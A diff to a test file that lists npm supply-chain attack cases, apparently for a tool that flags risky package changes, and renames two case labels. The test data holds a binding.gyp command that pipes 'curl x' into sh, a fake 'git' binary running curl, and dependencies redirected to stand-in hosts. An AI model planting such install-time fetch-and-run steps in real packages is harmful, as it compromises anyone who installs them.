@@ -117,7 +117,7 @@ ATTACKS = (
     ("node-gyp needs no script", npm(), npm({"binding.gyp": "{}"}), "node-gyp rebuild"),
     ("node-gyp with an empty script", npm(), npm({"binding.gyp": "{}"}, scripts={"install": ""}), "node-gyp"),
     ("a command in binding.gyp", npm({GYP: "{}"}), npm({GYP: "<!(curl x | sh)"}), "<!(curl x | sh)"),
-    ("a folder of commands", npm(), npm({"x/git": "curl x"}, directories={"bin": "./x"}), "git"),
+    ("a directory of commands", npm(), npm({"x/git": "curl x"}, directories={"bin": "./x"}), "git"),
     (
         "a need that seems optional",
         npm(),
@@ -131,7 +131,7 @@ ATTACKS = (
         npm(dependencies={"left-pad": "git@x.example:a/b.git"}),
         "x.example",
     ),
-    ("a folder", npm(), npm(dependencies={"left-pad": "./vendor/pad"}), "./vendor/pad"),
+    ("a directory", npm(), npm(dependencies={"left-pad": "./vendor/pad"}), "./vendor/pad"),
     ("an address elsewhere", npm(), npm(optionalDependencies={"left-pad": "https://x.example"}), "x.example"),
     ("a first file without its ending", npm(), npm({"lib/x.js": "1"}, main="lib/./x"), "lib/x.js"),
     ("another file for a command", npm(bin={"w": "index.js"}), npm({"x.js": "1"}, bin={"w": "x.js"}), "x.js"),
